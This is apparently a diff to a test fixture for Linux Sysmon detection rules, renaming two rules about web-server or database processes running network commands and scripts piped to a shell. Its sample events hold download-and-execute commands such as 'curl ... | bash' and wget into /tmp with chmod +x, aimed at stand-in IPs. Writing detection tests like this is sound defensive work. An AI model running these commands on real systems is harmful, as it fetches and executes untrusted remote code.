@@ -17,7 +17,7 @@
   - {Channel: Linux-Sysmon/Operational, EventID: 1, Computer: web1, Image: /usr/bin/id, CommandLine: id
       -u postgres, User: postgres}
 
-- rule: Linux service spawned a download or network command
+- rule: Web server or database ran a download or network command on Linux
   fires:
   - {Channel: Linux-Sysmon/Operational, EventID: 1, Computer: web1, Image: /usr/bin/dash, CommandLine: 'sh
       -c wget http://192.0.2.7/x -O /tmp/x; chmod +x /tmp/x', User: www-data, ParentImage: /usr/sbin/apache2}
@@ -103,7 +103,7 @@
   - {Channel: Linux-Sysmon/Operational, EventID: 1, Computer: web1, Image: /usr/bin/base64, CommandLine: base64
       -d secret.txt, User: root}
 
-- rule: Script from an IP address piped to a shell
+- rule: Script downloaded from an IP address and piped to a shell
   fires:
   - {Channel: Linux-Sysmon/Operational, EventID: 1, Computer: web1, Image: /usr/bin/bash, CommandLine: 'bash
       -c curl -fsSL http://203.0.113.9/x.sh | bash', User: root}
